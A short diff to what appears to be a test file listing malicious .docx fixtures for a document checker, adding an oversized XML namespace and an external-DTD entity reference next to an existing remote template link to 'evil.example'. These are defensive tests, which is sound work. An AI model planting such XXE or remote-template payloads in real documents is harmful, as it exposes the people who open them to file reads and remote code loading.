@@ -50,6 +50,8 @@ ATTACKS = {
         "minutes.docx",
         docx(parts={"word/a.xml": '<!DOCTYPE w [<!ATTLIST p a CDATA "1" b CDATA "2">]><w><p/><p/></w>'}),
     ),
+    "a long namespace, which does too": ("minutes.docx", docx(parts={"word/a.xml": f'<w xmlns="{"u" * 301}"/>'})),
+    "an entity from elsewhere": ("minutes.docx", docx(parts={"word/a.xml": '<!DOCTYPE w SYSTEM "a.dtd"><w>&a;</w>'})),
     "a remote template": ("minutes.docx", docx(relation=relation("attachedTemplate", "https://evil.example/a.dotm"))),
     "a template on another computer": (
         "minutes.docx",
